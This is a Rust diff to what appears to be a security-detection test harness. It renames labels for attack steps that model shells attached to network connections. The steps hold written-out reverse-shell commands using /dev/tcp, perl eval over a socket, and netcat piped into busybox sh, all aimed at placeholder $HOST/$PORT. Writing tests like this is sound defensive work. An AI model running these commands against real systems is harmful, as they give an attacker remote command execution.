@@ -4,9 +4,9 @@
 use crate::harness::workloads::attack_steps::{AttackStep, step};
 
 const REDIRECTED: &str = "Standard streams redirected to a network connection";
-const STARTED: &str = "Shell attached to a network connection";
+const ATTACHED: &str = "Shell attached to a network connection";
 const RELAY: &str = "Command execution via a network relay tool";
-const PIPED: &str = "Interactive shell without a terminal";
+const NO_TERMINAL: &str = "Interactive shell without a terminal";
 
 pub(super) const STEPS: &[AttackStep] = &[
     step(
@@ -36,52 +36,52 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "socket",
-        STARTED,
+        ATTACHED,
         "technique remote 'technique shell_by socket'",
     ),
     step(
         "accept",
-        STARTED,
+        ATTACHED,
         "technique remote 'technique shell_by accept'",
     ),
     step(
         "pidfd-getfd",
-        STARTED,
+        ATTACHED,
         "technique remote 'technique shell_by pidfd_getfd'",
     ),
     step(
         "scm-rights",
-        STARTED,
+        ATTACHED,
         "technique remote 'technique shell_by scm_rights'",
     ),
     step(
         "io-uring",
-        STARTED,
+        ATTACHED,
         "technique remote 'technique shell_by io_uring'",
     ),
     step(
         "socketpair",
-        PIPED,
+        NO_TERMINAL,
         "technique remote 'technique shell_by socketpair'",
     ),
     step(
         "dev-tcp",
-        STARTED,
+        ATTACHED,
         "technique remote 'busybox sh < /dev/tcp/$HOST/$PORT'",
     ),
     step(
         "interpreter",
-        STARTED,
+        ATTACHED,
         "technique remote 'perl < /dev/tcp/$HOST/$PORT'",
     ),
     step(
         "loop",
-        STARTED,
+        ATTACHED,
         r#"technique remote "exec 5<> /dev/tcp/\$HOST/\$PORT; read -r line <&5; id >&5; true""#,
     ),
     step(
         "inline-code",
-        STARTED,
+        ATTACHED,
         r#"technique remote "perl -e 'eval <STDIN>' < /dev/tcp/\$HOST/\$PORT""#,
     ),
     step(
@@ -101,7 +101,7 @@ pub(super) const STEPS: &[AttackStep] = &[
     ),
     step(
         "pipe",
-        PIPED,
+        NO_TERMINAL,
         "technique remote 'nc -d $HOST $PORT | busybox sh -i'",
     ),
 ];
